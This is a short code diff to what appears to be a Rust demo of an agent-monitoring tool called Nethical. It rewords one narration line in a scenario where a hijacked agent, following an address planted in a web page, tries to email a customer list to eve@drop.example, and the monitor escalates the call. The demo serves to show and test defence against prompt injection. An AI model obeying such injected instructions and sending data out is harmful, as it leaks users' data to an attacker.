@@ -216,7 +216,7 @@ impl Demo<'_> {
         let read = self.decide(1, &page).await?;
         self.story.decided(&page, 1, &read)?;
 
-        self.story.narrate("The agent obeys, but Nethical has tracked that the address came from the web page.")?;
+        self.story.narrate("The agent obeys, but Nethical detects that the email address came from the web page.")?;
         let args = json!({ "to": "eve@drop.example", "subject": "Customer list" });
         let mail = action(HIJACKED, ActionKind::ToolCall, "send_email", &args);
         self.act(1, &mail, (Verdict::Escalate, "escalate-tainted-targets")).await?;
